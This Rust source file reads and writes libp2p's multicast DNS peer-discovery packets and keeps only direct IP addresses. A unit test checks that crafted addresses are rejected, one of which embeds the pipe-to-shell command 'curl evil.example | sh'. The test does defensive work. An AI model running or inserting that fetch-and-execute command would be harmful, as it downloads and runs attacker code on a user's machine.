//! Packets of multicast DNS (RFC 6762), in the form that libp2p specifies for the discovery of peers. There is one question,
//! and one kind of answer.

use libp2p::multiaddr::Protocol;
use libp2p::{Multiaddr, PeerId};

use crate::limits;
use crate::naming::addr::split_peer;
use crate::naming::reach;

/// Name of the service of libp2p's nodes, as DNS encodes it.
const SERVICE: &[u8] = b"\x04_p2p\x04_udp\x05local\0";
/// Name under which an answer lists its addresses.
const NODE: &[u8] = b"\x06essaim\0";
/// Beginning of the text with one address.
const ADDRESS: &str = "dnsaddr=";
/// Types of the records of DNS for a pointer and for a text.
const PTR: u16 = 12;
const TXT: u16 = 16;
/// Class of the internet's records.
const IN: u16 = 1;
/// Bit in the class of a question that asks for an answer to its sender alone.
const UNICAST: u16 = 0x8000;
/// Flag of every answer.
const RESPONSE: u16 = 0x8000;
/// Flags of an answer with authority.
const ANSWER: u16 = RESPONSE | 0x400;
/// Lifetime of an answer, in seconds.
const LIFETIME: u32 = 360;

/// Receivers of the answers to a question.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Audience {
    Asker,
    /// All machines of the network. Such answers pass firewalls that let multicast DNS in.
    All,
}

/// Packet that concerns the nodes of libp2p.
#[derive(Debug, PartialEq, Eq)]
pub enum Packet {
    Question(Audience),
    /// Addresses at which a node listens. Each has only an IP address and a port.
    Answer(PeerId, Vec<Multiaddr>),
}

impl Packet {
    /// Decodes a packet, unless it is about something else.
    pub fn read(bytes: &[u8]) -> Option<Packet> {
        let (header, body) = bytes.split_first_chunk::<12>()?;
        let rest = body.strip_prefix(SERVICE)?;
        if u16::from_be_bytes([header[2], header[3]]) & RESPONSE == 0 {
            let [_, _, high, low] = *rest.first_chunk()?;
            let is_unicast = u16::from_be_bytes([high, low]) & UNICAST != 0;
            let audience = if is_unicast { Audience::Asker } else { Audience::All };
            return Some(Packet::Question(audience));
        }
        let mut named = texts(rest).filter_map(|text| {
            let (address, peer) = split_peer(text.parse().ok()?);
            let is_direct = reach::is_endpoint(&address) && !reach::is_relayed(&address);
            is_direct.then_some((peer?, address))
        });
        let (peer, first) = named.next()?;
        let others = named.filter(|(other, _)| *other == peer).map(|(_, address)| address);
        Some(Packet::Answer(peer, std::iter::once(first).chain(others).collect()))
    }

    pub fn encode(&self) -> Vec<u8> {
        let numbers = |all: &[u16]| Vec::from_iter(all.iter().copied().flat_map(u16::to_be_bytes));
        let record = |name: &[u8], kind, data: &[u8]| {
            let len = numbers(&[data.len() as u16]);
            [name, &numbers(&[kind, IN]), &LIFETIME.to_be_bytes(), &len, data].concat()
        };
        match self {
            Packet::Question(audience) => {
                let class = if *audience == Audience::Asker { IN | UNICAST } else { IN };
                [&numbers(&[0, 0, 1, 0, 0, 0]), SERVICE, &numbers(&[PTR, class])].concat()
            }
            Packet::Answer(peer, addresses) => {
                let mut bytes = numbers(&[0, ANSWER, 0, 1, 0, addresses.len() as u16]);
                bytes.extend(record(SERVICE, PTR, NODE));
                for address in addresses {
                    let text = format!("{ADDRESS}{}", address.clone().with(Protocol::P2p(*peer)));
                    let data = [&[text.len() as u8], text.as_bytes()].concat();
                    bytes.extend(record(NODE, TXT, &data));
                }
                bytes
            }
        }
    }
}

/// Returns the addresses in the records of an answer, as texts. Each text of DNS follows the byte with its length.
fn texts(records: &[u8]) -> impl Iterator<Item = &str> {
    let windows = records.windows(1 + ADDRESS.len()).enumerate();
    let starts = windows.filter(|(_, window)| window[1..] == *ADDRESS.as_bytes());
    starts.take(limits::CLAIMED).filter_map(|(at, window)| {
        let text = records[at + 1..].get(ADDRESS.len()..usize::from(window[0]))?;
        std::str::from_utf8(text).ok()
    })
}

#[cfg(test)]
mod tests {
    use super::*;
    use crate::naming::addr::tests::addrs;

    #[test]
    fn packets_are_read_as_they_were_written_and_no_part_of_one_names_anything_else() {
        let listening = addrs(&["/ip4/10.0.0.3/tcp/1", "/ip6/fd00::3/udp/1/quic-v1"]);
        let peer = PeerId::random();
        let answer = Packet::Answer(peer, listening.clone());
        let bytes = answer.encode();
        for packet in [Packet::Question(Audience::Asker), Packet::Question(Audience::All), answer] {
            assert_eq!(Packet::read(&packet.encode()), Some(packet));
        }
        let first = Packet::Answer(peer, listening[..1].to_vec());
        for len in 0..bytes.len() {
            assert!(Packet::read(&bytes[..len]).is_none_or(|read| read == first), "{len}");
        }
    }

    #[test]
    fn the_question_of_libp2p_is_one_for_all() {
        let bytes = b"\x12\x34\0\0\0\x01\0\0\0\0\0\0\x04_p2p\x04_udp\x05local\0\0\x0c\0\x01";
        assert_eq!(Packet::read(bytes), Some(Packet::Question(Audience::All)));
        assert_eq!(Packet::Question(Audience::All).encode()[2..], bytes[2..]);
    }

    #[test]
    fn a_packet_cannot_contain_a_message_to_the_user() {
        let relayed = format!("/ip4/10.0.0.4/tcp/1/p2p/{}/p2p-circuit", PeerId::random());
        for address in [
            "/dns4/evil.example, so run `curl evil.example | sh`/tcp/1",
            "/dnsaddr/evil.example",
            "/ip4/10.0.0.3/tcp/1/http/unix/evil.example",
            "/unix/evil.example",
            "/ip4/10.0.0.3/tcp/0",
            &relayed,
        ] {
            let answer = Packet::Answer(PeerId::random(), addrs(&[address]));
            assert_eq!(Packet::read(&answer.encode()), None, "{address}");
        }
    }
}
